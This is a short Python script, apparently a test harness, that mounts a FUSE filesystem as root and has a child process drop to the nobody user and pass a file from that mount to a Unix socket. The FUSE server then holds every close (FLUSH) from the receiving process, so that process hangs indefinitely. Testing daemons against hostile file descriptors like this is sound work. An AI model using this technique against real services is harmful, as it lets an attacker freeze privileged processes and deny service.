"""Arguments: FOLDER SOCKET. As nobody, passes a file to the socket. Closing that file never returns."""
import contextlib, ctypes, os, socket, struct, sys

LOOKUP, GETATTR, OPEN, FLUSH, INIT, ENOSYS = 1, 3, 14, 25, 26, 38
folder, path = sys.argv[1:]
device = os.open("/dev/fuse", os.O_RDWR)
options = f"fd={device},rootmode=40000,user_id=0,group_id=0,allow_other"
assert ctypes.CDLL(None).mount(b"hostile", folder.encode(), b"fuse", 0, options.encode()) == 0

if (child := os.fork()) == 0:
    os.close(device)
    file = os.open(f"{folder}/file", os.O_RDONLY)
    os.chdir(os.path.dirname(path))
    os.setgroups([])
    os.setgid(65534)
    os.setuid(65534)
    server = socket.socket(socket.AF_UNIX)
    server.connect(os.path.basename(path))
    with contextlib.suppress(PermissionError):
        socket.send_fds(server, [b"P"], [file])
    print("sent", flush=True)
    os._exit(0)


def attributes(node):
    return struct.pack("6Q10I", node, *[0] * 8, 0o40755 if node == 1 else 0o100644, 1, *[0] * 5)


while True:
    _, kind, unique, node, _, _, pid = struct.unpack_from("IIQQIII", os.read(device, 1 << 20))
    if kind == FLUSH and pid != child:
        print("held", flush=True)
        continue
    reply = {
        INIT: struct.pack("4I2HI", 7, 22, 0, 0, 0, 0, 4096),
        LOOKUP: struct.pack("4Q2I", 2, 0, 600, 600, 0, 0) + attributes(2),
        GETATTR: struct.pack("Q2I", 600, 0, 0) + attributes(node),
        OPEN: bytes(16),
        FLUSH: b"",
    }.get(kind)
    try:
        os.write(device, struct.pack("IiQ", 16 + len(reply or b""), -ENOSYS * (reply is None), unique) + (reply or b""))
    except OSError:
        pass  # The request needs no reply.
